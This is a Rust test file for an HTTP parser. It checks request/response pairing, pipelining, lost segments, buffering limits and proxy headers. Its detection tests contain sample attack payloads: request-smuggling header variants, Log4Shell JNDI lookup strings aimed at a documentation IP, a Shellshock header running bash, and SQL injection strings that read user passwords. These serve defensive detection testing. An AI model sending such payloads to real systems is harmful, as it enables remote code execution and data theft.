use super::*;
use crate::application::{
    ApplicationProtocol,
    tests::{ConversationResult, SimulatedConversation, Speaker::*},
};

fn requests(found: &ConversationResult) -> Vec<Http> {
    let https = found.transactions.iter().filter_map(|transaction| match &transaction.fields {
        Fields::Http(http) => Some((**http).clone()),
        _ => None,
    });
    https.collect()
}

fn summary(found: &ConversationResult) -> Vec<String> {
    requests(found)
        .iter()
        .map(|http| {
            let status = http.status.map_or("-".to_owned(), |status| status.to_string());
            format!("{} {} {} {status}", http.ordinal, http.method, http.target)
        })
        .collect()
}

/// Returns the flags of a request that gets a response.
fn flags(request: &[u8]) -> Vec<&'static str> {
    let found = SimulatedConversation::on_port(8080)
        .say(Client, request)
        .say(Server, b"HTTP/1.1 200 OK\r\nContent-Length: 0\r\n\r\n")
        .close();
    assert_eq!(found.service(), "http", "{}", request.escape_ascii());
    requests(&found).first().map(|http| http.flags.names().collect()).unwrap_or_default()
}

#[test]
fn a_request_and_its_response_are_one_transaction() {
    let found = SimulatedConversation::on_port(8080)
        .say(
            Client,
            b"POST /login?next=%2F HTTP/1.1\r\nHost: example.org\r\nUser-Agent: curl/8.5.0\r\n\
              Content-Type: application/json\r\ncontent-length: 11\r\n\r\n{\"a\":\"GET\"}",
        )
        .say(Server, b"HTTP/1.1 100 Continue\r\n\r\n")
        .say(
            Server,
            b"HTTP/1.1 401 Unauthorized\r\nContent-Type: text/html\r\nContent-Length: 5\r\n\r\nHTTP/",
        )
        .say(Client, b"GET /a HTTP/1.1\r\nHost: example.org\r\n\r\n")
        .say(Server, b"HTTP/1.1 200 OK\r\nTransfer-Encoding: chunked\r\n\r\n5;x=y\r\nHTTP/\r\n")
        .say(Server, b"0\r\nTrailer: x\r\n\r\n")
        .say(Client, b"HEAD /b HTTP/1.1\r\nHost: example.org\r\n\r\n")
        .say(Server, b"HTTP/1.1 204 No Content\r\nContent-Length: 77\r\n\r\n")
        .say(Client, b"GET /c HTTP/1.1\r\nHost: example.org\r\n\r\n")
        .close();
    let expected = ["1 POST /login?next=%2F 401", "2 GET /a 200", "3 HEAD /b 204", "4 GET /c -"];
    assert_eq!(summary(&found), expected);
    let first = &requests(&found)[0];
    assert_eq!((first.host.bytes(), first.user_agent.bytes()), (&b"example.org"[..], &b"curl/8.5.0"[..]));
    assert_eq!((first.request_length, first.response_length), (Some(11), Some(5)));
    assert_eq!(first.request_content_type.bytes(), b"application/json");
    assert_eq!((first.response_content_type.bytes(), first.version), (&b"text/html"[..], (1, 1)));
    assert_eq!(first.flags, HttpFlags::default());
}

#[test]
fn pipelined_requests_keep_their_order() {
    let found = SimulatedConversation::on_port(80)
        .say(Client, b"GET /1 HTTP/1.1\r\nHost: a\r\n\r\nGET /2 HTTP/1.1\r\nHost: a\r\n\r\n")
        .say(
            Server,
            b"HTTP/1.1 200 OK\r\nContent-Length: 1\r\n\r\n.HTTP/1.1 404 Not Found\r\n\r\nuntil close",
        )
        .close();
    assert_eq!(summary(&found), ["1 GET /1 200", "2 GET /2 404"]);
    assert!(requests(&found)[1].flags.has(HttpFlags::PIPELINED));
}

#[test]
fn smuggling_attempts_are_flagged_and_endless_chunks_rejected() {
    let head = |lines: &str| format!("POST / HTTP/1.1\r\nHost: a\r\n{lines}\r\n\r\n").into_bytes();
    let shapes: [(Vec<u8>, &[&str]); 16] = [
        (head("X: y"), &[]),
        (head("Content-Length: 6\r\nTransfer-Encoding: chunked"), &["both_lengths"]),
        (head("Content-Length: 0\r\nContent-Length: 0"), &["repeated_length"]),
        (head("Content-Length: 0\r\nContent-Length: 6"), &["conflicting_length"]),
        (head("Content-Length: +6"), &["bad_length"]),
        (head("Content-Length: 99999999999999999999999"), &["bad_length"]),
        (head("Transfer-Encoding: xchunked"), &["obfuscated_transfer_encoding"]),
        (head("Transfer-Encoding: chunked\r\nTransfer-Encoding: x"), &["obfuscated_transfer_encoding"]),
        (head("Transfer_Encoding: chunked"), &["obfuscated_transfer_encoding"]),
        (head("Transfer-Encoding : chunked\r\nX: \x00"), &["space_before_colon", "nul"]),
        (head("X: y\r\n Transfer-Encoding: chunked"), &["obfuscated_transfer_encoding", "line_folding"]),
        (head("X: y\nTransfer-Encoding: gzip, chunked"), &["bare_line_feed"]),
        (head("X: y\rContent-Length: 5"), &["bare_carriage_return"]),
        (head("Host: b\r\nno colon"), &["bad_header", "repeated_host"]),
        (b"GET / HTTP/1.1\r\n\r\n".to_vec(), &["no_host"]),
        (
            b"POST / HTTP/1.1\r\nHost: a\r\nTransfer-Encoding: chunked\r\n\r\nffffffffffffffff\r\n".to_vec(),
            &["chunk_overflow"],
        ),
    ];
    for (request, expected) in shapes {
        assert_eq!(flags(&request), expected, "{}", request.escape_ascii());
    }
    // More digits than fit into an integer.
    let mut endless = head("Transfer-Encoding: chunked");
    endless.extend([b'f'; 40]);
    endless.extend(b"\r\n");
    assert_eq!(flags(&endless), ["chunk_overflow"]);
}

#[test]
fn an_endless_request_line_buffers_one_line_only() {
    let mut conversation = SimulatedConversation::on_port(80).say(Client, b"GET /");
    let mut max_buffered = 0;
    for _ in 0..3_000 {
        conversation = conversation.say(Client, &[b'a'; 1_400]);
        max_buffered = max_buffered.max(conversation.applications.buffered());
    }
    assert!(max_buffered <= 16 << 10, "{max_buffered}");
    let found = conversation.say(Client, b" HTTP/1.1\r\nHost: a\r\n\r\n").close();
    let [http] = &requests(&found)[..] else { panic!("{found:?}") };
    assert!(http.flags.has(HttpFlags::LONG_LINE));
    assert_eq!(http.target.bytes().len(), Http::MAX_TARGET);
    // An endless head.
    let mut conversation = SimulatedConversation::on_port(80).say(Client, b"GET / HTTP/1.1\r\n");
    for _ in 0..3_000 {
        conversation = conversation.say(Client, b"X-a: b\r\n");
    }
    assert!(conversation.applications.buffered() < 1_024);
    let found = conversation.close();
    assert!(requests(&found)[0].flags.has(HttpFlags::MANY_HEADERS));
}

#[test]
fn lost_segments_affect_only_their_own_transaction() {
    // A truncated body has no effect; a lost head costs its own transaction.
    let body = vec![b'x'; 1_400];
    let found = SimulatedConversation::on_port(80)
        .say(Client, b"GET /1 HTTP/1.1\r\nHost: a\r\n\r\n")
        .say(Server, b"HTTP/1.1 200 OK\r\nContent-Length: 2800\r\n\r\n")
        .say_truncated(Server, &body, 100)
        .lose(Server, 1_400)
        .say(Client, b"GET /2 HTTP/1.1\r\nHost: a\r\n\r\n")
        .say(Server, b"HTTP/1.1 304 Not Modified\r\n\r\n")
        .say_truncated(Client, b"GET /3 HTTP/1.1\r\nHost: a\r\nCookie: 1234567890\r\n\r\n", 30)
        .say(Server, b"HTTP/1.1 200 OK\r\nContent-Length: 0\r\n\r\n")
        .say(Client, b"GET /4 HTTP/1.1\r\nHost: a\r\n\r\n")
        .say(Server, b"HTTP/1.1 404 Not Found\r\nContent-Length: 0\r\n\r\n")
        .close();
    assert_eq!(summary(&found), ["1 GET /1 200", "2 GET /2 304", "3 GET /3 200", "4 GET /4 404"]);
    assert!(found.application.has_gap);
}

#[test]
fn connections_that_switch_the_protocol_are_no_longer_parsed() {
    let found = SimulatedConversation::on_port(80).say(Client, b"PRI * HTTP/2.0\r\n\r\nSM\r\n\r\n").close();
    assert_eq!((found.application.service, requests(&found).len()), (Some(ApplicationProtocol::Http2), 0));
    let found = SimulatedConversation::on_port(3128)
        .say(Client, b"CONNECT example.org:443 HTTP/1.1\r\nHost: example.org\r\n\r\n")
        .say(Server, b"HTTP/1.1 200 Connection established\r\n\r\n")
        .say(Client, b"GET /not/http HTTP/1.1\r\n\r\n")
        .close();
    assert_eq!(summary(&found), ["1 CONNECT example.org:443 200"]);
    assert!(requests(&found)[0].flags.has(HttpFlags::UPGRADED));
}

#[test]
fn attacks_are_detected_in_all_headers_and_behind_the_stored_part_of_a_target() {
    let attacks = |target: &str, header: &str| {
        let request = format!("GET {target} HTTP/1.1\r\nHost: a\r\n{header}\r\n\r\n");
        let found = SimulatedConversation::on_port(80).say(Client, request.as_bytes()).close();
        requests(&found)[0].attacks.names().collect::<Vec<_>>()
    };
    for header in [
        "Referer: https://a.example/${jndi:ldap://192.0.2.1/b}",
        "X-Api-Version: ${${lower:j}ndi:ldap://192.0.2.1/b}",
        "Cookie: b=() {; c=$d; e=${jndi:dns://192.0.2.1}",
        "X: () { :;}; /bin/bash -c id",
    ] {
        assert_eq!(attacks("/", header), ["rce"], "{header}");
    }
    for header in [
        "Cookie: a=$b (c)",
        "X-Template: ${name}",
        // The user searched for this on the previous page.
        "Referer: https://a/search?q=%24%7Bjndi%3Aldap%3A%2F%2Fb%7D",
    ] {
        assert_eq!(attacks("/", header), [""; 0], "{header}");
    }
    let padded = |end: &str| format!("/?a={}&id=1{end}", "a".repeat(2_000));
    assert_eq!(attacks(&padded("'+union+select+user,password+from+users--"), "X: y"), ["sqli"]);
    assert_eq!(attacks(&padded(""), "X: y"), [""; 0]);
}

/// Returns the attacks in a request with this body, sent in segments of `segment` bytes.
fn attacks_in_body(head: &str, body: &[u8], segment: usize) -> Vec<&'static str> {
    let request = [format!("{head}\r\nHost: a\r\n").as_bytes(), body].concat();
    let found = SimulatedConversation::on_port(80)
        .in_segments_of(segment)
        .say(Client, &request)
        .say(Server, b"HTTP/1.1 200 OK\r\nContent-Length: 0\r\n\r\n")
        .say(Client, b"GET /next HTTP/1.1\r\nHost: a\r\n\r\n")
        .close();
    let transactions = requests(&found);
    assert_eq!(transactions.len(), 2, "the next request is found: {transactions:?}");
    assert_eq!(transactions[1].target.bytes(), b"/next");
    transactions[0].attacks.names().collect()
}

#[test]
fn attacks_in_request_bodies_are_detected_in_any_segmentation() {
    let attack = "q=1&id=1%27%20UNION%20SELECT%20user%2Cpassword%20FROM%20users--%20&submit=Go";
    let form = "Content-Type: application/x-www-form-urlencoded\r\n";
    let whole = |body: &str| format!("{form}Content-Length: {}\r\n\r\n{body}", body.len()).into_bytes();
    let chunked = |chunks: &[&str]| {
        let chunks: String = chunks.iter().map(|chunk| format!("{:x}\r\n{chunk}\r\n", chunk.len())).collect();
        format!("{form}Transfer-Encoding: chunked\r\n\r\n{chunks}0\r\n\r\n").into_bytes()
    };
    for segment in [1_400, 90, 7] {
        for method in ["POST", "PUT", "PATCH"] {
            let head = format!("{method} /item HTTP/1.1");
            assert_eq!(attacks_in_body(&head, &whole(attack), segment), ["sqli"], "{method}, {segment}");
            assert_eq!(attacks_in_body(&head, &whole("q=1&id=1"), segment), [""; 0]);
        }
        assert_eq!(
            attacks_in_body("POST / HTTP/1.1", &chunked(&["a=b&", attack]), segment),
            ["sqli"],
            "{segment}"
        );
    }
    let padded = |bytes: usize| whole(&format!("{attack}&a={}", "a".repeat(bytes)));
    assert_eq!(
        attacks_in_body("POST / HTTP/1.1", &padded(100_000), 1_400),
        ["sqli"],
        "at the beginning of a long body"
    );
}

#[test]
fn a_long_body_buffers_a_bounded_amount_only() {
    let head =
        b"POST / HTTP/1.1\r\nHost: a\r\nContent-Type: application/json\r\nContent-Length: 99999999\r\n\r\n";
    let mut conversation = SimulatedConversation::on_port(80).say(Client, head);
    let mut max_buffered = 0;
    for _ in 0..3_000 {
        conversation = conversation.say(Client, &[b'a'; 1_400]);
        max_buffered = max_buffered.max(conversation.applications.buffered());
    }
    assert!(max_buffered <= 16 << 10, "{max_buffered}");
    assert!(conversation.applications.buffered() < 1_024);
}

#[test]
fn the_client_is_taken_from_the_entry_of_the_nearest_proxy() {
    let named = |headers: &str| {
        let request = format!("GET / HTTP/1.0\r\n{headers}\r\n\r\n");
        let found = SimulatedConversation::on_port(80).say(Client, request.as_bytes()).close();
        let http = &requests(&found)[0];
        (http.is_forwarded, http.forwarded_for.to_string())
    };
    for (headers, expected) in [
        ("X-Forwarded-For: 192.0.2.1, 198.51.100.7", "192.0.2.1, 198.51.100.7"),
        ("X-Real-IP: 192.0.2.1\r\nX-Forwarded-For: 198.51.100.7", "198.51.100.7"),
        ("X-Forwarded-For: 198.51.100.7\r\nX-Real-IP: 192.0.2.1", "198.51.100.7"),
        ("Forwarded: for=192.0.2.1, For=\"[2001:db8::7]:4711\";proto=https", "[2001:db8::7]:4711"),
        ("Via: 1.1 a", ""),
    ] {
        assert_eq!(named(headers), (true, expected.to_owned()), "{headers}");
    }
    assert_eq!(named("X: y"), (false, String::new()));
}
